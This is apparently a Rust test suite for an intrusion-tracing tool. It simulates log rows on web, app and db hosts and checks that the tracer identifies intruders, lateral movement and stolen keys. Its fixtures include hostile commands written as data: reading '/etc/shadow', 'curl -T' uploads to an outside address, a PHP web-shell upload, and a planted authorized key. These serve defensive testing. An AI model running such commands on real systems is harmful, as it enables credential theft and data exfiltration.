//! Small fleets whose hosts answer from lists of rows.

#[path = "../../values/tests/examples/mod.rs"]
mod examples;

use std::collections::BTreeMap;

use catalogue::Json;
use catalogue::table::Row;
use catalogue::table::timeline::{Columns, EventKind};
use catalogue::trace::{Certainty, Question, Verdict};

use super::*;

/// The time of the alert. The rows give theirs in seconds from it.
const ALERT_MS: i64 = 20_000 * DAY;
const LAPTOP: &str = "10.0.0.5";
const STRANGER: &str = "203.0.113.66";
const ADDRESSES: [(&str, &str); 3] = [("web", "10.0.0.11"), ("app", "10.0.0.12"), ("db", "10.0.0.13")];

#[derive(Default)]
struct Site {
    rows: Vec<(&'static str, Columns)>,
    offline: Option<&'static str>,
    /// How far the clock of a host is ahead.
    clocks: BTreeMap<&'static str, i64>,
    /// The ids of the steps that people have marked as innocent.
    innocent: Vec<String>,
}

impl Site {
    /// Ann has logged in to each host from the laptop for ten days.
    fn new() -> Site {
        let mut site = Site::default();
        for (host, _) in ADDRESSES {
            site.add(host, -20 * 86_400, EventKind::Source, "", "journal");
            for day in 1..=10 {
                site.login(host, (-day * 86_400, -day * 86_400 + 60), "ann", LAPTOP, "ann");
            }
        }
        site
    }

    fn add(
        &mut self,
        host: &'static str,
        second: i64,
        kind: EventKind,
        user: &str,
        text: &str,
    ) -> &mut Columns {
        let named = text.split([' ', '/', '@']).filter(|word| {
            word.parse::<std::net::IpAddr>().is_ok() || ADDRESSES.iter().any(|(host, _)| host == word)
        });
        let row = Columns {
            kind,
            time_ms: ALERT_MS + second * SECOND,
            user: Some(user.to_owned()).filter(|user| !user.is_empty()),
            text: text.to_owned(),
            path: text
                .starts_with('/')
                .then(|| text.to_owned())
                .filter(|_| kind.is_file_activity() || kind == EventKind::SecretFile),
            mentions: Some(named.map(str::to_owned).collect()),
            source: format!("/log/{kind}"),
            line: Some(self.rows.len() as u32),
            ..Columns::default()
        };
        self.rows.push((host, row));
        &mut self.rows.last_mut().unwrap().1
    }

    /// Returns the number of the session.
    fn login(
        &mut self,
        host: &'static str,
        (from, to): (i64, i64),
        user: &str,
        address: &str,
        key: &str,
    ) -> String {
        let (session, fingerprint) = (self.rows.len().to_string(), format!("SHA256:{key}"));
        let row = self.add(host, from, EventKind::Login, user, "publickey");
        row.mentions = Some(vec![address.to_owned(), fingerprint.clone()]);
        (row.remote_address, row.fingerprint) = (Some(address.to_owned()), Some(fingerprint));
        (row.session, row.tty) = (Some(session.clone()), Some(format!("pts/{session}")));
        (row.status, row.ended_ms) = (Some("publickey".to_owned()), Some(ALERT_MS + to * SECOND));
        session
    }

    fn sudo(
        &mut self,
        host: &'static str,
        second: i64,
        user: &str,
        session: &str,
        command: &str,
    ) -> &mut Columns {
        let row = self.add(host, second, EventKind::Sudo, user, command);
        (row.session, row.target) = (Some(session.to_owned()), Some("root".to_owned()));
        row
    }

    fn history(&mut self, host: &'static str, written: i64, user: &str, lines: &[&str]) {
        for line in lines {
            self.add(host, written, EventKind::History, user, line).untimed = Some(true);
        }
    }

    fn request(&mut self, second: i64, address: &str, text: &str) {
        let row = self.add("web", second, EventKind::Request, "", text);
        row.mentions = Some(vec![address.to_owned()]);
        (row.remote_address, row.status) = (Some(address.to_owned()), Some("200".to_owned()));
    }

    fn answer(&self, host: &str, question: &Question) -> Answer {
        let offset_ms = self.clocks.get(host).copied().unwrap_or(0);
        let time = |text: &str| text.parse::<jiff::Timestamp>().unwrap().as_millisecond();
        let (since_ms, before_ms) = (time(&question.changed_since), time(&question.changed_before));
        let clock = Columns {
            kind: EventKind::Clock,
            time_ms: ALERT_MS + HOUR,
            ..Columns::default()
        };
        let own = self
            .rows
            .iter()
            .filter(|(owner, _)| *owner == host)
            .map(|(_, row)| row);
        let shifted = own.chain([&clock]).map(|row| Columns {
            time_ms: row.time_ms + offset_ms,
            ended_ms: row.ended_ms.map(|ended_ms| ended_ms + offset_ms),
            ..row.clone()
        });
        let rows = shifted.filter(|row| {
            let is_in_time = row.ended_ms.unwrap_or(row.time_ms) >= since_ms && row.time_ms < before_ms;
            (is_in_time || row.kind == EventKind::Source || row.kind.is_state())
                && (question.equals.iter()).all(|(column, values)| {
                    values.iter().any(|value| row.has(column, &value.as_str().into()))
                })
        });
        Answer {
            question: question.clone(),
            rows: if self.offline == Some(host) {
                Err("expired".to_owned())
            } else {
                Ok(rows.map(Into::into).collect())
            },
            gaps: Vec::new(),
            period_ms: Some((clock.time_ms, clock.time_ms)),
        }
    }

    /// Traces an alert about a host that names an address.
    fn trace(&self, host: &str, address: &str) -> Traced {
        self.trace_from(Lead {
            host: Some(host.to_owned()),
            time_ms: Some(ALERT_MS),
            title: Some("Large upload".to_owned()),
            addresses: vec![address.to_owned()],
            ..Lead::default()
        })
    }

    fn trace_from(&self, lead: Lead) -> Traced {
        self.trace_from_all(&[lead])
    }

    fn trace_from_all(&self, leads: &[Lead]) -> Traced {
        let mut answers = Vec::<(&str, Answer)>::new();
        for _ in 0..ROUNDS_MAX {
            let mut fleet = Fleet::new(ALERT_MS - 30 * DAY, ALERT_MS + HOUR);
            ADDRESSES
                .iter()
                .for_each(|(id, address)| fleet.add_host(id, [(*address).to_owned()]));
            answers
                .iter()
                .for_each(|(host, answer)| fleet.add_answer(host, answer.clone()));
            fleet.innocent.extend(self.innocent.clone());
            let traced = follow(fleet, leads, false);
            assert_eq!(catalogue::TRACE_FOLLOW.check_output(&traced.to_json()), [""; 0]);
            if traced.done {
                return traced;
            }
            for question in traced.questions.iter().chain(&traced.search) {
                let asked = ADDRESSES
                    .iter()
                    .filter(|(id, _)| question.host.as_deref().is_none_or(|host| host == *id));
                answers.extend(asked.map(|(id, _)| (*id, self.answer(id, question))));
            }
        }
        panic!("the trace does not end");
    }

    /// A stranger with Ann's key logs in to `web` while she works there, and goes on to `db`.
    fn with_stolen_key() -> Site {
        let mut site = Site::new();
        let own = site.login("web", (-700, -100), "ann", LAPTOP, "ann");
        site.sudo("web", -502, "ann", &own, "/usr/sbin/nginx -t");
        let first = site.login("web", (-600, 60), "ann", STRANGER, "ann");
        site.sudo("web", -500, "ann", &first, "/usr/bin/cat /etc/shadow");
        site.sudo("web", -400, "ann", &first, "/usr/bin/ssh backup@db");
        let second = site.login("db", (-399, 30), "backup", "10.0.0.11", "backup");
        site.sudo("db", -1, "backup", &second, "/usr/bin/curl -T a 198.51.100.7");
        let key = site.add(
            "web",
            -86_400,
            EventKind::SecretFile,
            "root",
            "/root/.ssh/id_ed25519",
        );
        key.fingerprint = Some("SHA256:backup".to_owned());
        let opened = site.add("db", -86_400, EventKind::AuthorizedKey, "backup", "");
        (opened.fingerprint, opened.mentions) = (
            Some("SHA256:backup".to_owned()),
            Some(vec!["SHA256:backup".to_owned()]),
        );
        site
    }
}

fn steps(traced: &Traced) -> Vec<String> {
    traced
        .steps
        .iter()
        .map(|step| format!("{}: {}", step.host, step.text))
        .collect()
}

fn outcome(traced: &Traced) -> (Verdict, Option<&str>, String) {
    let entry = traced.entry.as_ref().and_then(|entry| entry.address.as_deref());
    (traced.verdict, entry, traced.hosts.join(" "))
}

#[test]
fn trace_tells_the_audited_commands_that_no_other_step_explains() {
    let mut site = Site::new();
    let session = site.login("web", (-9, 9), "ann", STRANGER, "ann");
    site.rows.last_mut().unwrap().1.pid = Some(1);
    for (parent, pid, user, text) in [
        (1, 2, "root", "run-parts /etc/update-motd.d"),
        (3, 4, "ann", "bash -c sh"),
        (3, 4, "ann", "sh"),
        (4, 5, "ann", "make all"),
        (5, 6, "ann", "cc a.c"),
        (5, 7, "ann", "/tmp/a"),
    ] {
        let row = site.add("web", -5, EventKind::Command, user, text);
        (row.parent, row.pid, row.session) = (Some(parent), Some(pid), Some(session.clone()));
        row.path = text.starts_with('/').then(|| text.to_owned());
    }
    let steps = steps(&site.trace("web", STRANGER));
    let mut ran = Vec::from_iter(steps.iter().filter_map(|step| step.strip_prefix("web: ran ")));
    ran.sort_unstable();
    assert_eq!(ran, ["`/tmp/a`", "`bash -c sh`", "`make all`", "`sh`"]);
}

#[test]
fn trace_tells_an_intruder_from_the_admin_whose_account_it_uses() {
    let traced = Site::with_stolen_key().trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
    let expected = [
        "web: logged in from 203.0.113.66 with the key SHA256:ann",
        "web: ran `/usr/bin/cat /etc/shadow` as root",
        "web: ran `/usr/bin/ssh backup@db` as root",
        "db: logged in from web (10.0.0.11) with the key SHA256:backup",
        "db: ran `/usr/bin/curl -T a 198.51.100.7` as root",
        "db: alert: Large upload (198.51.100.7)",
    ];
    assert_eq!(steps(&traced), expected);
    assert!(
        traced
            .steps
            .iter()
            .all(|step| step.certainty == Certainty::Recorded)
    );
    let key = traced
        .credentials
        .iter()
        .find(|one| one.place == "/root/.ssh/id_ed25519")
        .unwrap();
    assert_eq!(
        (key.opens.join(" "), key.logins_since),
        ("backup@db".into(), Some(1))
    );
}

#[test]
fn trace_corrects_a_clock_that_is_off() {
    let mut site = Site::with_stolen_key();
    let timed = |traced: Traced| {
        Vec::from_iter(
            traced
                .steps
                .into_iter()
                .map(|step| (step.time, step.text, step.certainty)),
        )
    };
    let expected = timed(site.trace("db", "198.51.100.7"));
    site.clocks.insert("web", -3 * HOUR);
    assert_eq!(timed(site.trace("db", "198.51.100.7")), expected);
}

#[test]
fn trace_finds_a_second_visit_from_another_address() {
    let mut site = Site::with_stolen_key();
    site.login("app", (900, 950), "ann", "198.51.100.99", "ann");
    site.login("app", (1_000, 1_050), "ann", LAPTOP, "ann");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(traced.hosts, ["web", "db", "app"]);
    assert!(steps(&traced).iter().all(|step| !step.contains(LAPTOP)));
}

#[test]
fn trace_says_where_its_trail_ends_and_does_not_call_that_explained() {
    let mut site = Site::with_stolen_key();
    site.offline = Some("web");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Unknown, Some("10.0.0.11"), "db".into())
    );
    assert!(
        traced.trail_ends[0]
            .text
            .ends_with("came from web, which has not answered.")
    );
    assert_eq!(Site::new().trace("db", "198.51.100.7").verdict, Verdict::Unknown);
}

#[test]
fn trace_explains_an_admin_only_from_a_usual_address() {
    for (address, verdict) in [(LAPTOP, Verdict::Explained), ("198.51.100.99", Verdict::Unknown)] {
        let mut site = Site::new();
        let session = site.login("db", (-60, 60), "ann", address, "ann");
        site.sudo("db", -1, "ann", &session, "/usr/bin/curl -T a 198.51.100.7");
        let traced = site.trace("db", "198.51.100.7");
        assert_eq!(
            (traced.verdict, traced.hosts.is_empty()),
            (verdict, address == LAPTOP)
        );
    }
}

#[test]
fn trace_follows_a_hop_back_to_the_request_that_made_it() {
    let mut site = Site::new();
    site.request(-300, "198.51.100.20", "PUT /uploads/photo.jpg");
    site.add(
        "web",
        -300,
        EventKind::FileCreated,
        "www-data",
        "/srv/uploads/photo.jpg",
    );
    site.request(-299, STRANGER, "PUT /uploads/a.php");
    site.add(
        "web",
        -299,
        EventKind::FileCreated,
        "www-data",
        "/srv/uploads/a.php",
    );
    site.request(-100, "198.51.100.20", "GET /index.php");
    site.request(-100, STRANGER, "GET /uploads/a.php");
    let session = site.login("db", (-100, 30), "deploy", "10.0.0.11", "deploy");
    site.sudo("db", -1, "deploy", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
    assert!(traced.entry.unwrap().text.contains("PUT /uploads/a.php"));
}

#[test]
fn history_gives_each_block_to_the_session_that_ended_with_it() {
    for exit in [&["exit"][..], &[]] {
        let mut site = Site::new();
        let own = site.login("db", (-700, -100), "ann", LAPTOP, "ann");
        site.sudo("db", -200, "ann", &own, "/usr/sbin/nginx -t");
        let other = site.login("db", (-600, 60), "ann", STRANGER, "ann");
        site.sudo("db", -500, "ann", &other, "/usr/bin/cat /etc/shadow");
        let blocks = [
            &["uptime", "sudo nginx -t"],
            exit,
            &["sudo cat /etc/shadow", "curl -T a 198.51.100.7"],
            exit,
        ];
        site.history("db", 60, "ann", &blocks.concat());
        assert_eq!(
            steps(&site.trace("db", "198.51.100.7"))[1..3],
            [
                "db: ran `sudo cat /etc/shadow`",
                "db: typed `curl -T a 198.51.100.7`"
            ]
        );
    }
}

#[test]
fn account_that_wakes_up_behind_a_usual_address_is_no_habit() {
    let mut site = Site::new();
    let first = site.login("web", (-900, -800), "tom", LAPTOP, "tom");
    site.sudo("web", -850, "tom", &first, "/usr/bin/cat /etc/shadow");
    let second = site.login("db", (-60, 60), "tom", LAPTOP, "tom");
    site.sudo("db", -1, "tom", &second, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(LAPTOP), "web db".into())
    );
}

#[test]
fn ordinary_work_of_another_kind_explains_no_alert() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", LAPTOP, "ann");
    site.sudo("db", -5, "ann", &session, "/usr/bin/cat /etc/shadow");
    for address in ["198.51.100.7", "10.0.0.99"] {
        assert_eq!(site.trace("db", address).verdict, Verdict::Unknown);
    }
}

#[test]
fn account_of_a_program_that_does_other_work_is_not_explained_by_its_address() {
    let mut site = Site::new();
    for second in (1..=10).map(|day| -day * 86_400 - 600).chain([-500]) {
        let release = site.login("db", (second, second + 2), "deploy", "10.0.0.6", "deploy");
        site.sudo(
            "db",
            second + 1,
            "deploy",
            &release,
            "/usr/bin/systemctl reload shop",
        );
    }
    let session = site.login("db", (-9, 0), "deploy", "10.0.0.6", "deploy");
    site.sudo("db", -5, "deploy", &session, "/usr/bin/cat /etc/shadow");
    site.sudo("db", -1, "deploy", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some("10.0.0.6"), "db".into())
    );
    assert!(steps(&traced).iter().all(|step| !step.contains("reload")));
}

#[test]
fn owner_of_a_stolen_key_at_another_desk_is_not_the_intruder() {
    let mut site = Site::with_stolen_key();
    let expected = site.trace("db", "198.51.100.7").steps;
    site.login("app", (-2_000, -1_900), "ann", "10.0.0.77", "ann");
    assert_eq!(site.trace("db", "198.51.100.7").steps, expected);
}

#[test]
fn erased_login_is_restored_from_the_host_that_it_came_from() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.history("web", 60, "ann", &["ssh app", "exit"]);
    let session = site.login("db", (-300, 10), "ann", "10.0.0.12", "ann");
    site.sudo("db", -1, "ann", &session, "/usr/bin/curl -T a 198.51.100.7");
    site.add("app", 30, EventKind::LogCleared, "", "the journal begins here");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web app db".into())
    );
    let erased = traced
        .steps
        .iter()
        .find(|step| step.text.contains("erased"))
        .unwrap();
    assert_eq!(
        (erased.host.as_str(), erased.certainty),
        ("app", Certainty::Inferred)
    );
}

#[test]
fn timer_that_has_added_the_key_of_a_stranger_is_the_entry() {
    let mut site = Site::new();
    for second in [-2 * 86_400, -86_400, -900] {
        site.add("db", second, EventKind::Service, "", "rates.service");
    }
    let path = "/root/.ssh/authorized_keys";
    site.add("db", -900, EventKind::FileChanged, "root", path);
    let key = site.add("db", -900, EventKind::AuthorizedKey, "root", "");
    (key.fingerprint, key.path) = (Some("SHA256:new".to_owned()), Some(path.to_owned()));
    let session = site.login("db", (-60, 60), "root", STRANGER, "new");
    site.sudo("db", -1, "root", &session, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(traced.verdict, Verdict::Intrusion);
    assert_eq!(traced.entry.unwrap().text, "systemd ran `rates.service`");
}

#[test]
fn stranger_who_goes_from_account_to_account_is_an_intruder() {
    let mut site = Site::new();
    let first = site.login("web", (-600, 60), "agency", STRANGER, "agency");
    site.sudo("web", -400, "agency", &first, "/usr/bin/ssh ops@db");
    let second = site.login("db", (-399, 30), "ops", "10.0.0.11", "ops");
    site.sudo("db", -1, "ops", &second, "/usr/bin/curl -T a 198.51.100.7");
    let traced = site.trace("db", "198.51.100.7");
    assert_eq!(
        outcome(&traced),
        (Verdict::Intrusion, Some(STRANGER), "web db".into())
    );
}

#[test]
fn story_accounts_only_for_alerts_that_its_intruder_could_have_caused() {
    let traced = Site::with_stolen_key().trace("db", "198.51.100.7");
    let ways = (traced.visits.iter()).map(|visit| (visit.from_host.as_deref(), visit.host.as_str()));
    assert_eq!(Vec::from_iter(ways), [(None, "web"), (Some("web"), "db")]);
    let alert = |host: &str, second: i64, address: &str| Lead {
        host: Some(host.to_owned()),
        time_ms: Some(ALERT_MS + second * SECOND),
        addresses: vec![address.to_owned()],
        ..Lead::default()
    };
    assert!(accounts_for(&traced, &[alert("web", -490, LAPTOP)]));
    assert!(accounts_for(&traced, &[alert("web", -86_400, STRANGER)]));
    assert!(!accounts_for(&traced, &[alert("web", -86_400, LAPTOP)]));
    let sweep = [alert("web", -490, LAPTOP), alert("app", -490, LAPTOP)];
    assert!(!accounts_for(&traced, &sweep) && !accounts_for(&traced, &[]));
}

#[test]
fn process_of_a_unit_leads_to_the_stranger_who_wrote_it_but_is_not_explained_by_an_admin() {
    for (address, verdict) in [(STRANGER, Verdict::Intrusion), (LAPTOP, Verdict::Unknown)] {
        let (mut site, unit) = (Site::new(), "/etc/systemd/system/netmon.service");
        let session = site.login("db", (-600, -500), "ann", address, "ann");
        site.sudo("db", -590, "ann", &session, "/usr/bin/cat /etc/shadow");
        site.sudo("db", -580, "ann", &session, &format!("/usr/bin/tee {unit}"));
        site.add("db", -580, EventKind::FileCreated, "root", unit);
        let process = site.add("db", -100, EventKind::Process, "root", "/usr/bin/sleep 9999");
        (process.pid, process.service) = (Some(409), Some("netmon.service".to_owned()));
        let lead = Lead {
            host: Some("db".to_owned()),
            pid: Some(409),
            ..Lead::default()
        };
        assert_eq!(site.trace_from(lead).verdict, verdict);
    }
}

#[test]
fn password_that_su_has_asked_for_is_a_used_credential() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
    let credentials = site.trace("db", STRANGER).credentials;
    assert!(
        credentials.iter().any(|one| one.place == "the password of root"),
        "{credentials:?}"
    );
}

#[test]
fn trace_leaves_out_an_innocent_step_and_what_it_exposed() {
    let mut site = Site::with_stolen_key();
    let before = site.trace("db", "198.51.100.7");
    site.innocent.push(before.steps[1].id.clone());
    let after = site.trace("db", "198.51.100.7");
    let names_shadow = |traced: &Traced| traced.to_json().to_string().contains("/etc/shadow");
    assert_eq!((names_shadow(&before), names_shadow(&after)), (true, false));
    assert_eq!(after.steps.len(), before.steps.len() - 1);
}

#[test]
fn merge_keeps_the_steps_whose_logs_are_gone() {
    let mut site = Site::with_stolen_key();
    let earlier = site.trace("db", "198.51.100.7");
    site.offline = Some("web");
    let later = site.trace("db", "198.51.100.7");
    assert!(later.steps.len() < earlier.steps.len());
    for later in [later, earlier.clone()] {
        let merged = merge(earlier.clone(), later);
        assert_eq!(
            (outcome(&merged), merged.steps.len()),
            (outcome(&earlier), earlier.steps.len())
        );
    }
}

#[test]
fn a_shell_of_root_is_followed_with_text_logs_alone() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.rows.last_mut().unwrap().1.tty = None;
    let shell = site.sudo("web", -500, "ann", "", "/bin/su -");
    (shell.session, shell.tty) = (None, Some("pts/0".to_owned()));
    site.add("web", -400, EventKind::Account, "", "new user: name=svc")
        .target = Some("svc".to_owned());
    let steps = site.trace("web", STRANGER).steps;
    assert!(
        steps.iter().any(|step| step.record.contains("name=svc")),
        "{steps:?}"
    );
}

#[test]
fn a_new_colleague_near_another_alert_is_not_taken_for_the_intruder() {
    let mut site = Site::with_stolen_key();
    let own = site.login("app", (-900, 60), "sam", "10.0.0.1", "sam");
    site.sudo("app", -800, "sam", &own, "/usr/bin/sh");
    let on = |host: &str, addresses| Lead {
        host: Some(host.to_owned()),
        time_ms: Some(ALERT_MS),
        addresses,
        ..Lead::default()
    };
    let traced = site.trace_from_all(&[on("web", vec![STRANGER.to_owned()]), on("app", Vec::new())]);
    assert_eq!(traced.hosts, ["web", "db"]);
}

#[test]
fn sudo_in_a_history_shows_root_as_inferred() {
    let mut site = Site::new();
    site.login("web", (-600, 60), "ann", STRANGER, "ann");
    site.history("web", 60, "ann", &["sudo cat /etc/shadow"]);
    let traced = site.trace("web", STRANGER);
    assert!(traced.hosts_with_root(Certainty::Recorded).is_empty());
    assert_eq!(
        Vec::from_iter(traced.hosts_with_root(Certainty::Inferred)),
        ["web"]
    );
}

#[test]
fn su_shows_root_whatever_the_wording_of_its_step() {
    let mut site = Site::new();
    let session = site.login("db", (-60, 60), "ann", STRANGER, "ann");
    site.sudo("db", -50, "ann", &session, "su root").kind = EventKind::Su;
    let mut traced = site.trace("db", STRANGER);
    traced.steps.iter_mut().for_each(|step| step.record.clear());
    assert_eq!(
        Vec::from_iter(traced.hosts_with_root(Certainty::Recorded)),
        ["db"]
    );
}

#[test]
fn trace_agrees_with_the_shared_examples() {
    let mut site = Site::default();
    for (address, kind) in examples::ADDRESSES {
        assert_eq!(classify::is_public(address), kind.is_public(), "{address}");
    }
    for (name, is_script) in examples::UPLOADS {
        let file = site.add("web", 0, EventKind::FileCreated, "www", &format!("/srv/{name}"));
        assert_eq!(classify::is_odd_for_service(file), *is_script, "{name}");
    }
    for (name, is_shell) in examples::PROGRAMS {
        let sudo = site.sudo("web", 0, "ann", "1", &format!("/bin/{name}"));
        assert_eq!(classify::opens_shell(sudo), *is_shell, "{name}");
    }
    for (folder, is_temporary) in examples::FOLDERS {
        let process = site.add("web", 0, EventKind::Process, "www", "a");
        process.path = Some(format!("{folder}/a"));
        assert_eq!(classify::is_odd_for_service(process), *is_temporary, "{folder}");
    }
}
